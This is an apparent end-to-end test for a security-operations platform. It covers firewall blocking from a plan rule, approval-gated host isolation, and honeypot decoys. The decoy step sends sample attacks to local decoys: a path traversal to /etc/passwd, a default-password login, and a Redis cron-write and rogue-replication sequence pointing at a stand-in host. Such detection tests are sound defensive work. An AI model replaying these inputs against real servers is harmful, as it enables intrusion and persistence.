// A foreign firewall follows the plan, and decoys tell who has touched them. The firewall is nftables behind OpenSSH, in namespaces of its own: that takes root.
import assert from 'node:assert/strict'
import { spawn } from 'node:child_process'
import { once } from 'node:events'
import { mkdtemp, readFile, rm, writeFile } from 'node:fs/promises'
import { connect, createServer } from 'node:net'
import { tmpdir } from 'node:os'
import { join } from 'node:path'
import { text } from 'node:stream/consumers'
import { fileURLToPath } from 'node:url'
import { raise } from '../traffic.mjs'

const site = 'county'
const attacker = '198.18.0.1'
const plan = `
id: linked
plan: 天河区网络安全事件应急预案 | emergency plan of Tianhe
based_on: default
take: all
linkage:
  - {id: exploit, alert: {level: 2, rule: 9150001}, do: 封禁, for: 8秒, clause: D-6.5.4-c}
  - {id: isolation, by_hand: true, do: 隔离, for: 24小时, approve: 县委网信办, clause: D-6.5.4-c}
`

const press = (page, name) => page.getByRole('button', { name, exact: true }).first().click()
const reaches = (page, state) => page.waitForSelector(`.side .state:text-is("${state}")`)

async function submit(page, fields) {
  for (const [name, value] of Object.entries(fields)) await page.fill(`dialog[open] [name=${name}]`, value)
  await page.click('dialog[open] .buttons .main')
  await page.waitForSelector('dialog[open]', { state: 'detached' })
}

async function startFirewall() {
  const script = fileURLToPath(new URL('../../../../feature/response/testdata/box.sh', import.meta.url))
  const dir = await mkdtemp(join(tmpdir(), 'firewall-'))
  const box = spawn('sh', [script, 'firewall', dir], { stdio: ['pipe', 'pipe', 'inherit'] })
  const [fingerprint] = await Promise.race([once(box.stdout, 'data'), once(box, 'exit')])
  const door = createServer({ pauseOnConnect: true }, (socket) => {
    spawn('sh', [script, 'sshd', dir], { stdio: [socket, socket, 'ignore'] })
    socket.destroy()
  }).unref()
  await once(door.listen(0, '127.0.0.1'), 'listening')
  return {
    dir,
    access: {
      address: `127.0.0.1:${door.address().port}`,
      fingerprint: String(fingerprint).trim(),
      user: 'root',
      key: await readFile(join(dir, 'key'), 'utf8'),
    },
    passes: async (address) => (await once(spawn('sh', [script, 'passes', dir, address]), 'exit'))[0] === 0,
    async stop() {
      door.close()
      box.stdin.end()
      await rm(dir, { recursive: true })
    },
  }
}

export default async function (stage) {
  const { step, person, demo, open, check, examine, until, clear } = stage
  let firewall

  await step('linkage: a foreign firewall is added, and a dry run changes nothing', async () => {
    firewall = await startFirewall()
    const page = await person('security', site)
    await open(page, '/incidents/linkage', 'text=暂无设备')
    await press(page, '接入设备')
    await check(page, 'device form')
    await submit(page, { id: '边界防火墙', ...firewall.access })
    await press(page, '试运行')
    await submit(page, { target: attacker })
    await reaches(page, '已试运行')
    assert.match(await page.innerText('.transcript'), /将会执行\s+nft -f -/)
    assert.ok(await firewall.passes(attacker))
    await clear()
  })

  await step('linkage: an attacker is blocked by a rule of the plan, and the block ends by itself', async () => {
    await writeFile(join(firewall.dir, 'plan'), plan)
    await demo.cli(site, 'policy', 'issue', 'plan', 'linked', join(firewall.dir, 'plan'))
    const page = await person('duty', site)
    await open(page, '/incidents/linkage', '.rule')
    await raise(stage, site, { sid: 9150001, options: 'msg:"远程代码执行尝试"; priority:1;' })
    await until('the firewall drops its packets', async () => !(await firewall.passes(attacker)))
    await page.click('tr.row:has-text("预案规则 exploit")')
    await reaches(page, '已解除')
    assert.ok(await firewall.passes(attacker))
    assert.match(await demo.cli(site, 'audit', 'list', '--json'), /198\.18\.0\.1 on 边界防火墙: active.*elements = \{ 198\.18\.0\.1 timeout/)
  })

  await step('linkage: an isolation waits for the approval that the plan asks for', async () => {
    const host = '10.106.8.11'
    assert.match(await demo.cli(site, 'response', 'isolate', host, '--reason', '发现网页后门'), /waiting/)
    const page = await person('duty', site)
    await press(page, '直接下达给设备…')
    await page.fill('dialog[open] [name=target]', host)
    await page.fill('dialog[open] [name=reason]', '误填')
    await page.click('dialog[open] .buttons .main')
    await page.waitForSelector('dialog[open] .covers:has-text("政务服务网")') // nothing is ordered until this is ticked
    await check(page, 'order for an own asset')
    await submit(page, { target: '203.0.113.41', reason: 'SSH 口令猜测，市里通报' })
    await reaches(page, '生效中')
    await page.waitForSelector('tr.row:has-text("生效中")')
    await examine(page, { name: 'linkage' })
    await press(page.locator('.device-orders'), `隔离 ${host}`)
    await page.waitForSelector('.side .covers:has-text("政务服务网")')
    assert.ok(await firewall.passes(host))
    await press(page, '批准')
    await reaches(page, '生效中')
    assert.ok(!(await firewall.passes(host)))
    await press(page, '提前结束')
    await submit(page, { reason: '已清除' })
    await reaches(page, '已解除')
    assert.ok(await firewall.passes(host))

    const block = JSON.parse(await demo.cli(site, 'response', 'list', '203.0.113.41', '--json'))
    assert.match(await demo.cli(site, 'response', 'lift', block.id, '通报撤回'), /: ended/)
    await demo.cli(site, 'response', 'remove', '边界防火墙')
    await demo.cli(site, 'policy', 'withdraw', 'plan', 'linked')
    await clear()
  })
  await firewall?.stop()

  await step('decoys: a touch is an alert with its transcript, and stands in the report', async () => {
    const admin = await person('security', site)
    await open(admin, '/watch/decoys', '.empty')
    await press(admin, '布设蜜罐')
    await admin.selectOption('dialog[open] [name=service]', 'redis')
    await submit(admin, { id: '缓存服务器', listen: '127.0.0.1:0' })
    await clear()
    await demo.cli(site, 'honeypot', 'set', '运维平台', '--service', 'web', '--listen', '127.0.0.1:0')
    const visit = (service, localAddress, said) =>
      until(`the ${service} decoy answers`, async () => {
        const { state } = JSON.parse((await demo.cli(site, 'honeypot', 'list', '--json')).split('\n').find((line) => line.includes(`"${service}"`)))
        return text(connect({ host: '127.0.0.1', port: state.address.split(':')[1], localAddress }).end(said)).catch(() => '')
      })
    await visit('web', '127.0.0.23', 'GET / HTTP/1.0\r\n\r\n')
    await visit('web', '127.0.0.23', 'POST /login HTTP/1.0\r\nContent-Length: 32\r\n\r\nusername=admin&password=admin123')
    await visit('web', '127.0.0.88', 'GET /download?file=../../etc/passwd HTTP/1.0\r\n\r\n')
    await visit('redis', '127.0.0.88', 'ping\r\nconfig get dir\r\nconfig set dir /var/spool/cron\r\nsave\r\nslaveof 203.0.113.150 21000\r\n')
    await until('the alert at the province', async () => /redis\.bridge/.test(await demo.cli('province', 'alert', 'list', '--json')))

    const page = await person('duty', site)
    await open(page, '/watch/decoys', '.hunt .fires')
    assert.match(await page.innerText('.hunt'), /2 个地址，共访问 4 次/)
    await examine(page, { name: 'decoys' })
    const [file] = await Promise.all([page.waitForEvent('download'), page.click('.hunt a:text-is("PDF")')])
    assert.match(await readFile(await file.path(), 'latin1'), /^%PDF/)
    await page.click('tr.row:has-text("slaveof")')
    assert.match(await page.innerText('.transcript'), /尝试利用\s+config set dir \/var\/spool\/cron/)
    await check(page, 'transcript')
  })
}
